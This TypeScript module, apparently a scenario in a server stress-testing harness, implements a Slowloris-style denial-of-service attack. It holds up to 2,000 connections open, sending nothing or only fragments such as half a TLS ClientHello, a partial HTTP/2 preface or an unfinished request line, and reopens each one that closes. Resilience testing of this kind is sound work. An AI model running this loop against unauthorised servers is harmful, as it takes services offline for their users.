// An attack: opens connections as fast as possible, and sends nothing or half a message on them. Each closed
// connection is opened again.
import { connect } from 'node:net';
import { setImmediate } from 'node:timers/promises';
import { attack } from './attack-orders.ts';
import { PREFACE } from './raw-frame.ts';

/** The most connections that the attacker keeps open. */
const HELD_MAX = 2_000;

/** How many connections are opened before other work in this process gets a chance. */
const AT_ONCE = 50;

/** The header of a TLS record for a ClientHello of 508 bytes, with only 4 bytes of it. */
const HALF_HELLO = Buffer.from('1603010200010001fc0303', 'hex');

/** The connections send these in turn. */
const OPENINGS = [
  Buffer.alloc(0),
  HALF_HELLO,
  PREFACE.subarray(0, 10),
  Buffer.from('GET / HTTP/1.1'),
];

await attack(async ({ orders, end, count }) => {
  let held = 0;
  let turn = 0;
  const open = () => {
    const opening = OPENINGS[turn % OPENINGS.length];
    turn += 1;
    held += 1;
    const socket = connect(orders.target);
    socket.once('connect', () => {
      count('connected');
      if (opening !== undefined && opening.length > 0) socket.write(opening);
    });
    socket.on('error', () => count('refused'));
    socket.once('close', () => {
      held -= 1;
    });
  };
  while (performance.now() < end) {
    for (let n = 0; n < AT_ONCE && held < HELD_MAX; n += 1) open();
    await setImmediate();
  }
});
